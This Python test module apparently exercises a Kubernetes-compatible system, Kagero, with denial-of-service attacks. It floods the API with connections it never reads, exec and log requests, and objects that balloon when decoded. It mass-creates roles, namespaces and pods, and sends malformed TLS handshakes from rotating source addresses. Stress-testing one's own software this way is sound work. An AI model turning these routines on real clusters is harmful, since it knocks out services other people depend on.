"""Attacks by somebody who knows Kubernetes, but not Kagero's code."""

import collections
import contextlib
import json
import socket
import ssl
import time

from attacker import MERGE_PATCH, PODS, pod_spec
from cluster import MAPS, WAIT_SECONDS, api, expect, until
from custom_resources import DEFINITIONS, TABLE, definition

APPS = "/apis/apps/v1/namespaces/default"
CORE = "/api/v1/namespaces/default"
UPGRADE = "Connection: Upgrade\r\nUpgrade: websocket\r\nSec-WebSocket-Version: 13\r\nSec-WebSocket-Key: dGhlIHNhbXBsZSBub25jZQ==\r\nSec-WebSocket-Protocol: v4.channel.k8s.io\r\n"


def named(name, **fields):
    return {"metadata": {"name": name}} | fields


def unread(attacker, path, count, headers="", seconds=8):
    """Sends a request on each of `count` connections, and reads no answer."""
    clients = []

    def connect(_):
        try:
            client = attacker.connect()
            client.headers += headers
            clients.append(client)
        except OSError:
            pass

    attacker.repeat(connect, count, threads=4, seconds=seconds)
    for client in clients:
        try:
            client.send("GET", path)
        except OSError:
            pass
    return clients


def close(clients):
    for client in clients:
        client.answers.close()
        client.socket.close()


def workload(name, replicas, spec=None, **fields):
    template = {"metadata": {"labels": {"a": name}}, "spec": spec or pod_spec(nodeSelector={"no": "where"})}
    return named(name, spec={"replicas": replicas, "selector": {"matchLabels": {"a": name}}, "template": template} | fields)


def container(name="c", **fields):
    return {"name": name, "image": "i", "command": ["sleep", "600"]} | fields


def run_replicas(attacker, replica_set):
    """Creates a ReplicaSet, and gives the nodes time to work on its pods."""
    attacker.must("POST", APPS + "/replicasets", replica_set)
    time.sleep(12)


def dense_claims(count):
    """Claims that are a hundred times larger when decoded than as JSON."""
    spec = {"accessModes": ["ReadWriteOnce"], "resources": {"requests": {"storage": "1"}}}
    return [{"metadata": {"name": f"v{n}", "managedFields": [{}] * 1_000}, "spec": spec} for n in range(count)]


def running(attacker, name, command):
    attacker.must("POST", PODS, named(name, spec=pod_spec(containers=[{"name": "c", "image": "i", "command": ["sh", "-c", command]}])))
    for _ in range(50):
        if attacker.must("GET", f"{PODS}/{name}")["status"].get("phase") == "Running":
            return
        time.sleep(0.1)


def logs(attacker):
    """Hundreds of readers of logs with many short lines, or with one long line."""
    running(attacker, "a", "yes '' | head -c 8000000; sleep 600")
    running(attacker, "b", "head -c 50000000 /dev/zero; sleep 600")
    time.sleep(1)
    for path in ["a/log?timestamps=true", "a/log?tailLines=4000000&follow=true", "b/log", "b/log?tailLines=1"]:
        clients = unread(attacker, f"{PODS}/{path}", 300)
        time.sleep(2.5)
        close(clients)


def exec_starts(attacker):
    """Hundreds of exec commands start at once."""
    running(attacker, "a", "sleep 600")
    for _ in range(3):
        clients = unread(attacker, PODS + "/a/exec?stdout=true&command=sleep&command=5", 256, UPGRADE)
        time.sleep(2.5)
        close(clients)


def unread_objects(attacker):
    """Thousands of connections ask for one large object many times, and do not read."""
    attacker.must("POST", MAPS, named("m", data={"a": "x" * 1000000}))
    clients = unread(attacker, MAPS + "/m?pretty=true", 2500, "Accept: application/yaml, application/json\r\n")
    for _ in range(6):
        for client in clients:
            try:
                client.send("GET", MAPS + "/m")
            except OSError:
                pass
    time.sleep(4)
    close(clients)


def released_pods(attacker):
    """A Service and a budget select thousands of pods that are large when decoded."""
    spec = pod_spec(schedulerName="none", containers=[{"name": "c", "image": "i", "env": [{"name": "a"}] * 1000}])
    body = json.dumps({"metadata": {"generateName": "p", "labels": {"a": "r"}}, "spec": spec})
    budgets = "/apis/policy/v1/namespaces/default/poddisruptionbudgets"
    # They select nothing yet. They are made first, because a full cluster refuses new objects.
    attacker.must("POST", CORE + "/services", named("s", spec={"selector": {"a": "none"}, "ports": [{"port": 80}]}))
    attacker.must("POST", budgets, named("s", spec={"selector": {"matchLabels": {"a": "none"}}, "minAvailable": 1}))
    attacker.repeat(lambda n: attacker.ask("POST", PODS, body), 5000, seconds=16)
    attacker.must("PATCH", CORE + "/services/s", {"spec": {"selector": {"a": "r"}}}, MERGE_PATCH)
    attacker.must("PATCH", budgets + "/s", {"spec": {"selector": {"matchLabels": {"a": "r"}}}}, MERGE_PATCH)
    time.sleep(4)


def crash_loops(attacker):
    """Hundreds of pods that fail at once, with many containers, and a Job of short pods."""
    containers = [{"name": f"c{n}", "image": "i", "command": ["/no/such"]} for n in range(30)]
    attacker.must("POST", APPS + "/replicasets", workload("r", 150, pod_spec(containers=containers)))
    job = {"parallelism": 100, "completions": 100000, "backoffLimit": 1000000, "template": {"spec": pod_spec(restartPolicy="Never", containers=[{"name": "c", "image": "i", "command": ["true"]}])}}
    attacker.must("POST", "/apis/batch/v1/namespaces/default/jobs", named("j", spec=job))
    time.sleep(12)


def probes_and_hooks(attacker):
    """Two hundred containers run a hook, and two probe commands each second."""
    probe = {"exec": {"command": ["true"]}, "periodSeconds": 1}
    containers = [{"name": f"c{n}", "image": "i", "command": ["sleep", "30"], "readinessProbe": probe, "livenessProbe": probe, "lifecycle": {"postStart": {"exec": {"command": ["true"]}}}} for n in range(5)]
    attacker.must("POST", APPS + "/replicasets", workload("r", 40, pod_spec(containers=containers)))
    time.sleep(10)
    attacker.ask("DELETE", APPS + "/replicasets/r")
    time.sleep(3)


def aggregated_roles(attacker):
    """Hundreds of ClusterRoles aggregate thousands of others; thousands of bindings name them."""
    rbac = "/apis/rbac.authorization.k8s.io/v1"
    attacker.repeat(lambda n: attacker.ask("POST", rbac + "/clusterroles", {"metadata": {"name": f"s{n}", "labels": {"a": "b"}}, "rules": [{"apiGroups": [""], "resources": [f"r{n}"], "verbs": ["get"]}]}), 900)
    attacker.repeat(lambda n: attacker.ask("POST", rbac + "/clusterroles", named(f"a{n}", aggregationRule={"clusterRoleSelectors": [{"matchLabels": {"a": "b"}}]})), 1000, seconds=3)
    attacker.repeat(lambda n: attacker.ask("POST", rbac + "/clusterrolebindings", named(f"b{n}", roleRef={"apiGroup": "rbac.authorization.k8s.io", "kind": "ClusterRole", "name": f"a{n % 1000}"}, subjects=[{"kind": "User", "name": "u"}])), 10000, seconds=4)
    attacker.repeat(lambda n: attacker.ask("GET", MAPS, headers="Impersonate-User: u\r\n"), 2000, threads=100, seconds=3)
    attacker.repeat(lambda n: attacker.ask("POST", "/apis/authorization.k8s.io/v1/selfsubjectrulesreviews", {"spec": {"namespace": "default"}}, headers="Impersonate-User: u\r\n"), 200, threads=30, seconds=3)


def many_namespaces(attacker):
    """Makes thousands of namespaces, and deletes all of them."""
    attacker.repeat(lambda n: attacker.ask("POST", "/api/v1/namespaces", named(f"n{n}")), 20000, threads=16, seconds=7)
    attacker.repeat(lambda n: attacker.ask("DELETE", f"/api/v1/namespaces/n{n}"), 20000, threads=16, seconds=7)
    time.sleep(3)


def many_variables(attacker):
    """300 small pods each get 60,000 variables from one ConfigMap."""
    attacker.must("POST", MAPS, named("m", data={f"k{n}": "" for n in range(20_000)}))
    sources = [{"prefix": f"p{n}", "configMapRef": {"name": "m"}} for n in range(3)]
    run_replicas(attacker, workload("r", 300, pod_spec(containers=[container(envFrom=sources)])))


def service_links(attacker):
    """Services with many ports give 20,000 variables to each of 150 ordinary pods."""
    for number in range(5):
        attacker.must("POST", CORE + "/services", named(f"s{number}", spec={"ports": [{"name": f"p{n}", "port": n + 1} for n in range(1_000)]}))
    run_replicas(attacker, workload("r", 150, pod_spec()))


def wide_pods(attacker):
    """300 pods have 256 containers each, which never start because a ConfigMap is missing."""
    containers = [container(f"c{n}", envFrom=[{"configMapRef": {"name": "missing"}}]) for n in range(256)]
    run_replicas(attacker, workload("r", 300, pod_spec(containers=containers)))


def many_init_containers(attacker):
    """30 pods each have 250 init containers that succeed at once."""
    run_replicas(attacker, workload("r", 30, pod_spec(initContainers=[container(f"i{n}", command=["true"]) for n in range(250)])))


def annotations_in_many_files(attacker):
    """Pods with 20,000 annotations show all of them in each of 1,000 files."""
    items = [{"path": f"p{n}", "fieldRef": {"fieldPath": "metadata.annotations"}} for n in range(1_000)]
    mounts = [{"name": "v", "mountPath": "v"}]
    replica_set = workload("r", 60, pod_spec(volumes=[{"name": "v", "downwardAPI": {"items": items}}], containers=[container(volumeMounts=mounts)]))
    replica_set["spec"]["template"]["metadata"]["annotations"] = {f"k{n}": "" for n in range(20_000)}
    run_replicas(attacker, replica_set)


def dense_updates(attacker):
    """Updates replace a long text with many tiny values. The stored objects shrink, while the decoded objects grow."""
    plain = pod_spec(containers=[container(args=["x" * 36_000])])
    dense = pod_spec(volumes=[{"name": f"v{n}", "projected": {"sources": [{}] * 1_000}} for n in range(9)])
    attacker.repeat(lambda n: attacker.must("POST", APPS + "/replicasets", workload(f"r{n}", 0, plain)), 1_200)
    text = json.dumps(workload("NAME", 0, dense))
    attacker.repeat(lambda n: attacker.ask("PUT", f"{APPS}/replicasets/r{n}", text.replace("NAME", f"r{n}")), 1_200, threads=4, seconds=40)
    expect(attacker.codes[200] > 0, "no update was accepted")
    attacker.must("DELETE", APPS + "/replicasets")
    until("writes are accepted again", lambda: attacker.ask("POST", MAPS, named("m"))[0] == 201)


def readers_of_a_full_leader(attacker):
    """Fills the leader's memory until it refuses writes. Then asks for OpenAPI, while 800 readers do not read their answers."""
    fields = {f"p{n}": {"type": "object", "properties": {str(m): {"type": "string"} for m in range(100)}} for n in range(150)}
    for number in range(30):
        attacker.ask("POST", DEFINITIONS, definition(number, {"type": "object", "properties": fields}))
    attacker.repeat(lambda n: attacker.must("POST", MAPS, named(f"m{n}", data={"k": "x" * 1_000_000})), 20)
    attacker.repeat(lambda n: attacker.ask("POST", APPS + "/statefulsets", workload(f"s{n}", 0, volumeClaimTemplates=dense_claims(40))), 110, threads=4)
    clients = [attacker.connect() for _ in range(800)]
    for number, client in enumerate(clients):
        client.socket.setsockopt(socket.SOL_SOCKET, socket.SO_RCVBUF, 4_096)
        client.headers += TABLE * (number % 2)
        client.send("GET", "/openapi/v2" if number < 2 else MAPS + ["?includeObject=Object", "?watch=1&includeObject=Object", "/m1"][number % 3])
    time.sleep(7)


def empty_containers(attacker):
    """Small pods whose empty containers are slow to default and validate. Each size gets a new flood."""
    for count in 9_000, 1_024, 600, 100, 20:
        body = json.dumps(named("p", spec={"containers": [{}] * count}), separators=(",", ":"))
        attacker.repeat(lambda _: attacker.ask("POST", PODS, body), 10**6, threads=1_500, seconds=3)


def silent_connections(attacker):
    """Thousands of connections to the leader's API that never begin their TLS handshake."""
    connections = []

    def connect(_):
        connections.append(socket.create_connection(api(attacker.leader), WAIT_SECONDS))

    attacker.repeat(connect, 15_000, threads=4, seconds=8)
    time.sleep(5)


def silent_connections_from_thousands_of_addresses(attacker):
    """Like `silent_connections`, but no address has more than a few. One machine with an IPv6 prefix could do that."""
    connections = collections.deque(maxlen=3_500)

    def connect(number):
        source = f"127.1.{number // 250 % 250}.{1 + number % 250}"
        connections.append(socket.create_connection(api(attacker.leader), WAIT_SECONDS, (source, 0)))
        attacker.codes["connections"] += 1

    # First the connections stay open. Then new ones replace them as fast as possible.
    attacker.repeat(connect, connections.maxlen, threads=1)
    time.sleep(6)
    attacker.repeat(connect, 200_000, threads=2, seconds=8)


def flood_both_ports(attacker, messages):
    """Sends each message on many new connections, to the API and to the peer port of the leader."""
    host, api_port = api(attacker.leader)
    ports, connections = [api_port, api_port + 1_000], collections.deque(maxlen=4_000)
    sent_before = attacker.codes["sent"]

    def send(number):
        try:
            connections.append(connection := socket.create_connection((host, ports[number % 2]), 1))
            connection.sendall(messages[number // 2 % len(messages)])
            attacker.codes["sent"] += 1
        except OSError:
            attacker.codes["broken"] += 1

    attacker.repeat(send, 200_000, threads=4, seconds=12)
    expect(attacker.codes["sent"] - sent_before > connections.maxlen, "too few handshakes were sent")


def handshakes_in_tiny_records(attacker):
    """Each byte of a ClientHello has its own TLS record. Normal and invalid handshakes are mixed in."""
    outgoing = ssl.MemoryBIO()
    with contextlib.suppress(ssl.SSLWantReadError):
        attacker.cluster.tls.wrap_bio(ssl.MemoryBIO(), outgoing).do_handshake()
    hello = outgoing.read()
    tiny = b"".join(b"\x16\3\1\0\1%c" % byte for byte in b"\1\0\xff\0" + b"a" * 10_500)
    flood_both_ports(attacker, [hello, hello[:9].ljust(len(hello), b"\xff"), tiny, tiny])


def handshakes_with_thousands_of_extensions(attacker):
    """A ClientHello of 60 KB has room for 15,000 empty extensions. One with 3,000 is just within the node's limit."""
    with_length = lambda data: len(data).to_bytes(2, "big") + data

    def records(count):
        extensions = b"".join(number.to_bytes(2, "big") + with_length(b"") for number in range(1_000, 1_000 + count))
        # The version, random bytes, no session, one cipher suite, no compression.
        hello = b"\1\0" + with_length(b"\3\3" + b"a" * 32 + b"\0" + with_length(b"\x13\1") + b"\1\0" + with_length(extensions))
        return b"".join(b"\x16\3\1" + with_length(hello[start:start + 16_000]) for start in range(0, len(hello), 16_000))

    for count in (15_000, 3_000):
        flood_both_ports(attacker, [records(count)])
